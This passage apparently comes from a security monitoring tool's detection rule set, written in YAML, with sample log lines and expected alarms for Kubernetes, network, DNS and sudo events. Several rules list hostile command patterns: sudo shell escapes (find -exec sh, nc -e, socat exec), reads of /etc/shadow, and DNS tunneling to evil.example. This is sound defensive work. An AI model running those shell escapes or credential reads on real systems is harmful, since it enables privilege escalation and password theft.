      or labels.hostPath__5 like ("/", "*.sock"))
      and not user.name in ("system:serviceaccount:kube-system:cronjob-controller", "eks:addon-manager", aksService)
    key: [user.name?, labels.objectRef.namespace?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"bob"},"objectRef":{"resource":"cronjobs"},"responseStatus":{"code":201},"requestObject":{"spec":{"jobTemplate":{"spec":{"template":{"spec":{"initContainers":[{"securityContext":{"privileged":true}}]}}}}}}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"carol"},"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":201},"requestObject":{"spec":{"template":{"spec":{"volumes":[{"hostPath":{"path":"/var/log"}},{"hostPath":{"path":"/"}}]}}}}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"eks:addon-manager"},"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":201},"requestObject":{"spec":{"template":{"spec":{"hostPID":true}}}}}'
        alarms: [bob, carol]
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":200},"requestObject":{"spec":{"template":{"spec":{"containers":[{"securityContext":{"privileged":true}}]}}}}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":200},"requestObject":{"spec":{"template":{"spec":{"containers":[{"securityContext":{"privileged":false}}]}}}}}'
        alarms: []

  - id: kubernetes-events-deleted
    version: 1
    title: Kubernetes events deleted
    description: >-
      Events expire by themselves, so deleting them mainly hides which pods were started. Review the earlier requests of the account.
    severity: medium
    attack: [T1070]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and event.code in (delete, deletecollection) and
      labels.objectRef.resource == events and not user.name in ("system:serviceaccount:kube-system:namespace-controller",
      "system:kube-controller-manager")
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"delete","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"events"},"responseStatus":{"code":200}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"deletecollection","user":{"username":"system:serviceaccount:kube-system:namespace-controller"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"events"},"responseStatus":{"code":200}}'
        alarms: []

  # massif.yaml
  - id: source-silent
    version: 1
    title: Log source stopped sending
    description: >-
      The source has been silent for unusually long. The host may be down or unreachable, or logging may have been disabled. massif get
      sources shows when it last sent an event.
    severity: medium
    attack: [T1685]
    where: event.dataset == massif and event.action == source_silent
    key: [host.name, labels.listener?, labels.application?]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: source_silent, host.name: web-1, labels.listener: syslog, labels.silent_s: '1800'}
        alarms: [web-1 syslog]
      - lines:
          - fields: {event.dataset: massif, event.action: source_back, host.name: web-1, labels.listener: syslog, labels.silent_s: '1800'}
        alarms: []

  - id: source-unparsed
    version: 1
    title: Log source is no longer understood
    description: >-
      The share of the source's lines that no parser understands has jumped, so rules may miss its events. An update or a configuration
      change may have altered the log format. massif get sources shows samples of these lines.
    severity: medium
    attack: [T1685]
    where: event.dataset == massif and event.action == source_unparsed
    key: [host.name, labels.listener?, labels.application?]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: source_unparsed, host.name: web-1, labels.listener: syslog}
        alarms: [web-1 syslog]
      - lines:
          - fields: {event.dataset: generic, event.action: source_unparsed, host.name: web-1, labels.listener: syslog}
          - fields: {event.dataset: massif, event.action: source_back, host.name: web-1, labels.listener: syslog}
        alarms: []

  - id: events-lost
    version: 2
    title: Event loss at an edge
    description: >-
      Events arrived faster than the edge could accept them, its disk is full, or a log file was deleted before it was fully read. An
      attacker can hide in such a gap. The event's message describes what was or may have been lost, and massif status shows the state of
      the edge.
    severity: high
    attack: [T1685]
    where: event.dataset == massif and event.action == loss and not exists labels.agent
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.lost: '900'}
        alarms: [edge1]
      - lines:
          - fields: {event.dataset: massif, event.action: started, host.name: edge1}
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.agent: edge1}
        alarms: []

  - id: agent-events-lost
    version: 1
    title: Event loss at an agent
    description: >-
      Events arrived faster than the agent could accept them, a log file was deleted before it was fully read, or the agent's disk queue was
      corrupted. An attacker can hide in such a gap. The event's message gives the cause.
    severity: high
    attack: [T1685]
    where: event.dataset == massif and event.action == loss and exists labels.agent
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: web-1, labels.agent: web-1, labels.lost: '900'}
        alarms: [web-1]
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.lost: '900'}
        alarms: []

  - id: clock-changed
    version: 1
    title: Edge clock stepped by more than a minute
    description: >-
      An incorrect clock makes event timestamps unreliable as evidence. Check that the edge is still synchronized with its NTP servers.
    severity: medium
    attack: [T1070.006]
    where: event.dataset == massif and event.action == clock_stepped and (labels.step_ms > 60000 or labels.step_ms < -60000)
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: clock_stepped, host.name: edge1, labels.step_ms: '-7200000'}
        alarms: [edge1]
      - lines:
          - fields: {event.dataset: massif, event.action: clock_stepped, host.name: edge1, labels.step_ms: '800'}
        alarms: []

  # network.yaml
  - id: connection-after-scan
    version: 1
    title: Connection allowed after a port scan
    description: >-
      The firewall allowed a connection from a source that it had just denied on many ports. Check which service listens on the port, and
      whether it should be exposed.
    severity: medium
    attack: [T1595.001, T1190]
    where: event.dataset == massif.probe and event.action == connected_after_scan
    key: [source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=10{n} SYN'
          - '<4>Dec  1 10:01:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=443 SYN'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 30
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=22 SYN'
          - '<4>Dec  1 10:01:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=443 SYN'
        alarms: []

  - id: port-scan-inside
    version: 1
    title: Port scan from an internal host
    description: >-
      An internal host probed many ports on one target, which indicates reconnaissance or an asset inventory. Contact the owner of the
      source, and isolate it if the scan is not authorized.
    severity: high
    attack: [T1046]
    # A firewall that has forgotten a connection refuses its answers. They go from the port of a service to a high one.
    where: >-
      event.category == network and event.action in (denied, connected) and event.outcome == failure
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7) and source.port > 1023 and destination.port < 32768
    key: [source.ip, destination.ip]
    distinct: destination.port
    threshold: 30
    window_seconds: 120
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 30
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.7 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=10{n} SYN'
        alarms: [10.0.0.66 10.0.1.7]
      - lines:
          - repeat: 60 # From the internet.
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=10{n} SYN'
          - repeat: 60 # Answers of a web server.
            line: '<4>Dec  1 10:05:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.1.7 DST=10.0.0.66 LEN=40 TTL=64 PROTO=TCP SPT=443 DPT=5{n} ACK FIN'
          - repeat: 60 # A program whose server is gone.
            line: '<4>Dec  1 10:05:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.7 LEN=40 TTL=64 PROTO=TCP SPT=44{n} DPT=5432 SYN'
        alarms: []

  - id: network-scan-inside
    version: 1
    title: Network sweep from an internal host
    description: >-
      An internal host probed the same port on many targets, as worms and ransomware do when they spread. Unless the source is an authorized
      scanner, isolate it immediately.
    severity: high
    attack: [T1018, T1046, T1210]
    where: >-
      event.category == network and event.action in (denied, connected) and event.outcome == failure
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and destination.port in (22, 23, 135, 139, 445, 1433, 3306, 3389, 5432, 5900, 5985, 5986, 6379, 27017)
    key: [source.ip, destination.port]
    distinct: destination.ip
    threshold: 100
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 100
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.{n} LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=445 SYN'
        alarms: [10.0.0.66 445]
      - lines:
          - repeat: 99
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.{n} LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=445 SYN'
        alarms: []

  - id: beaconing
    version: 1
    title: Possible command-and-control (C2) beaconing
    description: >-
      A host made hundreds of small connections to the same public address within 12 hours. Malware does this, but so do some update and
      monitoring agents. Identify the owner of the address and the process that connects to it.
    severity: low
    attack: [T1071.001, T1571]
    where: >-
      event.category == network and event.action == disconnected and labels.transport == tcp
      and labels.bytes_sent < 2000 and labels.bytes_received < 2000 and labels.bytes_received > 0
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
    key: [source.ip, destination.ip, destination.port]
    threshold: 600
    window_seconds: 43200
    close_seconds: 2592000
    examples:
      - lines:
          - repeat: 600
            every_seconds: 60
            line: '{"ts":"2026-12-01T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":310,"resp_bytes":120}'
        alarms: [10.1.1.7 203.0.113.9 443]
      - lines:
          - repeat: 900 # Real work.
            every_seconds: 30
            line: '{"ts":"2026-12-01T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"198.51.100.80","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":3100,"resp_bytes":91200}'
          - repeat: 300 # A mail program, every five minutes.
            every_seconds: 300
            line: '{"ts":"2026-12-02T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.8","id.orig_p":46408,"id.resp_h":"198.51.100.25","id.resp_p":993,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":310,"resp_bytes":920}'
        alarms: []

  - id: data-volume
    version: 1
    title: Possible data exfiltration (over 10 GB to one public address)
    description: >-
      A large outbound transfer can be a backup or data theft. Identify the owner of the destination address, and exclude your backup
      destinations in the rule's condition.
    severity: medium
    attack: [T1048, T1567.002]
    where: >-
      event.category == network and event.action == disconnected
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
    key: [source.ip, destination.ip]
    sum: labels.bytes_sent
    threshold: 10_000_000_000
    window_seconds: 21600
    close_seconds: 604800
    examples:
      - lines:
          - repeat: 11
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":1000000000,"resp_bytes":91200}'
        alarms: [10.1.1.7 203.0.113.9]
      - lines:
          - repeat: 11 # A download.
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":91200,"resp_bytes":9000000000}'
          - repeat: 11 # Inside.
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"10.9.0.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":9000000000,"resp_bytes":91200}'
        alarms: []

  - id: dns-tunnel
    version: 1
    title: Possible DNS tunneling
    description: >-
      A host queried many distinct names with long labels. DNS queries can carry data through a firewall. Investigate the parent domain that
      the names share.
    severity: medium
    attack: [T1071.004, T1048.003]
    where: >-
      event.action == dns_query and dns.question.name matches "^[^.]{30,}[.].*[.]"
      and not dns.question.name like ("*.in-addr.arpa", "*.ip6.arpa", "*.mcafee.com", "*.sophosxl.net", "*.spamhaus.net", "*.dnsbl.*", "*.cloudfront.net",
      "*.amazonaws.com", "*.akamai*", "*.azure.com", "*.windows.net", "*.googlevideo.com", "_*")
    key: [source.ip]
    distinct: dns.question.name
    threshold: 200
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 200
            line: '<30>Dec  1 10:00:00 gate dnsmasq[700]: query[TXT] 7a1f03c9e2b84d5566aa01b2c3d4e5f6{n}.t.evil.example from 10.0.0.66'
        alarms: [10.0.0.66]
      - lines:
          - repeat: 500
            line: '<30>Dec  1 10:00:00 gate dnsmasq[700]: query[A] host-{n}.example.org from 10.0.0.66'
          - repeat: 500
            line: '<30>Dec  1 10:10:00 gate dnsmasq[700]: query[A] 7a1f03c9e2b84d5566aa01b2c3d4e5f6.cdn.example.org from 10.0.0.66'
        alarms: []

  - id: zone-transfer-new
    version: 1
    title: DNS zone transfer to a new IP address
    description: >-
      A zone transfer discloses every hostname in the zone. If the address is not one of your secondary name servers, restrict
      allow-transfer.
    severity: medium
    attack: [T1590.002]
    where: event.action == dns_zone_transfer and event.outcome == success
    key: [host.name]
    first_seen: source.ip
    learn_seconds: 604800
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - "<30>Nov  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51234 (example.org): transfer of 'example.org/IN': AXFR started (serial 1)"
          - "<30>Dec  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51235 (example.org): transfer of 'example.org/IN': AXFR started (serial 2)"
          - "<30>Dec  1 11:00:00 ns-1 named[700]: client @0x7f1 203.0.113.9#51236 (example.org): transfer of 'example.org/IN': AXFR started (serial 2)"
        alarms: [ns-1]
      - lines:
          - "<30>Nov  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51234 (example.org): transfer of 'example.org/IN': AXFR started (serial 1)"
          - "<30>Dec  1 11:00:00 ns-1 named[700]: client @0x7f1 203.0.113.9#51236 (example.org): zone transfer 'example.org/AXFR/IN' denied"
        alarms: []

  - id: malware-not-blocked
    version: 1
    title: Malware detected but not blocked by the firewall
    description: >-
      The firewall's policy only alerts on this traffic. Examine the computer that received the file, and change the policy to block.
    severity: high
    attack: [T1204.002, T1105]
    where: event.category == malware and event.action == malware_detected and event.outcome == success
    key: [source.ip, destination.ip]
    examples:
      - lines:
          - '<14>Dec  1 10:00:02 pa-1 1,2026/12/01 10:00:02,012345678901,THREAT,virus,2561,2026/12/01 10:00:02,10.1.1.7,198.51.100.81,203.0.113.1,198.51.100.81,lan,example\alice,,web-browsing,vsys1,trust,untrust,ethernet1/2,ethernet1/1,to-siem,2026/12/01 10:00:02,28219,1,52983,80,28249,80,0x403000,tcp,alert,"a.exe",Trojan/Win32.x(1),any,medium,server-to-client'
        alarms: [10.1.1.7 198.51.100.81]
      - lines:
          - '<14>Dec  1 10:00:02 pa-1 1,2026/12/01 10:00:02,012345678901,THREAT,virus,2561,2026/12/01 10:00:02,10.1.1.7,198.51.100.81,203.0.113.1,198.51.100.81,lan,example\alice,,web-browsing,vsys1,trust,untrust,ethernet1/2,ethernet1/1,to-siem,2026/12/01 10:00:02,28219,1,52983,80,28249,80,0x403000,tcp,reset-both,"a.exe",Trojan/Win32.x(1),any,medium,server-to-client'
        alarms: []

  - id: malware-talks-to-internet
    version: 1
    title: IDS alert for malware or C2 traffic from an internal host
    description: >-
      The host is probably infected. Isolate it, and search for other hosts that communicate with the same address.
    severity: high
    attack: [T1071, T1095]
    where: >-
      event.category == intrusion_detection and event.action == alert and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and labels.alert_category like ("A Network Trojan was detected", "Malware Command and Control Activity Detected", "*Domain Observed Used for C2*",
      "Crypto Currency Mining Activity Detected", "Targeted Malicious Activity was Detected", "Exploit Kit Activity Detected")
    key: [source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"10.1.1.7","src_port":40112,"dest_ip":"203.0.113.9","dest_port":443,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000001,"rev":1,"signature":"Beacon of a trojan","category":"Malware Command and Control Activity Detected","severity":1}}'
        alarms: [10.1.1.7]
      - lines: # Somebody outside tries something.
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"203.0.113.9","src_port":40112,"dest_ip":"10.1.1.9","dest_port":80,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000002,"rev":1,"signature":"Login page of a trojan","category":"A Network Trojan was detected","severity":1}}'
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"10.1.1.7","src_port":40112,"dest_ip":"203.0.113.9","dest_port":443,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000003,"rev":1,"signature":"Old version of a browser","category":"Potential Corporate Privacy Violation","severity":1}}'
        alarms: []

  - id: remote-control-from-internet
    version: 1
    title: RDP, SMB, VNC, WinRM or Telnet exposed to the internet
    description: >-
      A host accepted a connection from a public address on a remote access or file sharing port. These are common entry points for
      ransomware. Close the port on the firewall, and require a VPN.
    severity: medium
    attack: [T1133, T1021.001]
    where: >-
      event.category == network and event.action in (connected, disconnected) and event.outcome == success
      and destination.port in (23, 445, 3389, 5900, 5985) and exists source.ip
      and not (event.dataset == iptables and not exists observer.ingress.interface.name)
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [destination.ip, destination.port]
    close_seconds: 604800
    examples:
      - lines:
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 11:00:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.10 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
        alarms: [198.51.100.7 3389]
      - lines:
          - '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.0.0.7 DST=198.51.100.7 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN= OUT=eth0 SRC=198.51.100.7 DST=203.0.113.9 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=3389 SYN'
        alarms: []

  # privileges.yaml
  - id: new-administrator
    version: 1
    title: User added to a privileged group
    description: >-
      The account has gained administrative privileges. Find out who added it and why. If the change is not authorized, revert it and review
      the account's activity.
    severity: high
    attack: [T1098.007]
    where: >-
      event.action == group_member_added and group.name like (sudo, wheel, root, admin, docker, lxd, libvirt, shadow, disk, Administrators,
      "Domain Admins", "Enterprise Admins", "Schema Admins", "Backup Operators", "Account Operators", "Server Operators", "DnsAdmins",
      "Group Policy Creator Owners", Administratoren, "Dom?nen-Admins")
    key: [host.name, destination.user.name?, group.name]
    examples:
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'mallory' to group 'sudo'"
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'mallory' to shadow group 'sudo'"
          - '<86>Dec  1 10:05:00 web-1 gpasswd[708]: user mallory added by root to group docker'
        alarms: [web-1 mallory sudo, web-1 mallory docker]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:08.123Z","event":{"code":"4728","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"Security Group Management","channel":"Security","computer_name":"dc-1.example","event_id":"4728","event_data":{"MemberName":"CN=mallory,CN=Users,DC=example","TargetUserName":"Domain Admins","SubjectUserName":"bob"}}}
        alarms: ['dc-1.example CN=mallory,CN=Users,DC=example Domain Admins']
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'alice' to group 'printers'"
          - "<86>Dec  1 10:00:10 web-1 usermod[702]: delete 'alice' from group 'sudo'"
        alarms: []

  - id: second-root-account
    version: 2
    title: Account created with or changed to UID 0
    description: >-
      An account with UID 0 has full root privileges and is a common backdoor. Lock the account, then find out who created or changed it.
    severity: critical
    attack: [T1136.001, T1098]
    where: >-
      (event.action == user_added and event.outcome == success and labels.new_uid == 0)
      or (event.action == user_changed and labels.property == UID and labels.new == 0)
    key: [host.name, destination.user.name]
    examples:
      - lines:
          - '2026-12-01T10:00:00.120000+00:00 web-1 useradd[700]: new user: name=mallory, UID=0, GID=0, home=/home/mallory, shell=/bin/bash, from=/dev/pts/0'
          - "<86>Dec  1 10:01:00 web-1 usermod[703]: change user 'bob' UID from '1002' to '0'"
        alarms: [web-1 mallory, web-1 bob]
      - lines:
          - '<86>Dec  1 10:00:00 web-1 useradd[700]: new user: name=alice, UID=1002, GID=0, home=/home/alice, shell=/bin/bash'
          - "<86>Dec  1 10:01:00 web-1 usermod[703]: change user 'bob' UID from '0' to '1002'"
        alarms: []

  - id: short-lived-account
    version: 1
    title: Windows account created and deleted within an hour
    description: >-
      Attackers delete temporary accounts to cover their tracks. Event 4720 shows who created the account. Review the logons of both
      accounts during that hour.
    severity: medium
    attack: [T1136.002, T1070]
    where: event.dataset == windows.security
    key: [destination.user.name]
    sequence:
      - where: event.action == user_added
      - where: event.action == user_removed
    window_seconds: 3600
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:07.123Z","event":{"code":"4720","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4720","event_data":{"SubjectUserName":"bob","TargetUserName":"mallory"}}}
          - >-
            {"@timestamp":"2026-12-01T10:40:07.123Z","event":{"code":"4726","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4726","event_data":{"SubjectUserName":"bob","TargetUserName":"mallory"}}}
        alarms: [mallory]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:07.123Z","event":{"code":"4720","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4720","event_data":{"SubjectUserName":"bob","TargetUserName":"carol"}}}
          - >-
            {"@timestamp":"2026-12-01T10:40:07.123Z","event":{"code":"4726","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4726","event_data":{"SubjectUserName":"bob","TargetUserName":"dave"}}}
        alarms: []

  - id: sudo-not-allowed
    version: 1
    title: Unauthorized sudo attempt
    description: >-
      The user is not in sudoers or is not allowed to run this command. This can be a mistake or a sign that the account is compromised.
      Confirm with its owner.
    severity: medium
    attack: [T1548.003]
    where: event.dataset == sudo and event.outcome == failure and event.reason like ("*not in sudoers*", "*command not allowed*")
    key: [host.name, user.name]
    close_seconds: 86400
    examples:
      - lines:
          - '<85>Dec  1 10:00:07 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/bin/cat /etc/shadow'
          - '<85>Dec  1 10:00:17 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/bin/bash'
        alarms: [web-1 bob]
      - lines:
          - '<85>Dec  1 10:00:07 web-1 sudo:    alice : 1 incorrect password attempt ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:00:17 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
        alarms: []

  - id: sudo-password-guessing
    version: 1
    title: Repeated sudo authentication failures
    description: >-
      Whoever controls this session does not know the account's password and may be guessing it. Terminate the session, and contact the
      account's owner.
    severity: high
    attack: [T1110.001, T1548.003]
    where: event.dataset == sudo and event.outcome == failure and event.reason == "3 incorrect password attempts"
    key: [host.name, user.name]
    threshold: 3
    window_seconds: 900
    examples:
      - lines:
          - repeat: 3
            every_seconds: 30
            line: '<85>Dec  1 10:00:07 web-1 sudo:    alice : 3 incorrect password attempts ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: [web-1 alice]
      - lines:
          - repeat: 5
            every_seconds: 600
            line: '<85>Dec  1 10:00:07 web-1 sudo:    alice : 3 incorrect password attempts ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: []

  - id: sudo-shell-escape
    version: 1
    title: Privilege escalation through a sudo shell escape
    description: >-
      Programs such as editors, find and tar can spawn a root shell that bypasses the restrictions in sudoers. Review what the session did
      next, and remove the program from sudoers.
    severity: high
    attack: [T1548.003]
    where: >-
      event.dataset == sudo and event.outcome == success and destination.user.name == root and process.command_line like (
      "*/find * -exec /bin/sh*", "*/find * -exec /bin/bash*", "*/find * -exec sh*", "*/find * -exec bash*", "*vi* -c *:!*sh*",
      "*awk *BEGIN*system(*sh*", "*/tar *--checkpoint-action=exec*", "*/less *!/bin/*sh*", "*python* -c *pty.spawn*", "*python* -c *os.system(*sh*",
      "*perl -e *exec *sh*", "*ruby -e *exec *sh*", "*/env /bin/sh", "*/env /bin/bash", "*/nmap --interactive*", "*/nmap --script=/tmp/*",
      "*/gdb *-ex *!sh*", "*/socat *exec:*sh*", "*/nc * -e /bin/*sh*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find . -exec /bin/sh ; -quit'
          - "<85>Dec  1 10:00:01 web-2 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/vim -c :!/bin/sh"
        alarms: [web-1 alice, web-2 bob]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find /var/tmp -name x.sh -exec rm {} ;'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/vim /etc/bash.bashrc'
          - '<85>Dec  1 10:00:03 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: []

  - id: passwords-read
    version: 1
    title: /etc/shadow read or copied
    description: >-
      The password hashes in /etc/shadow can be cracked offline. If the access was not authorized, change all passwords on this host.
    severity: high
    attack: [T1003.008]
    where: >-
      event.dataset == sudo and event.outcome == success and process.command_line like ("*/cat */etc/shadow*", "*/cp */etc/shadow*",
      "*/less */etc/shadow*", "*/more */etc/shadow*", "*/head */etc/shadow*", "*/tail */etc/shadow*", "*/scp */etc/shadow*",
      "*/base64 */etc/shadow*", "*/xxd */etc/shadow*", "*/unshadow *", "*/grep * /etc/shadow*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/ls -l /etc/shadow'
          - '<85>Dec  1 10:00:02 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
        alarms: []

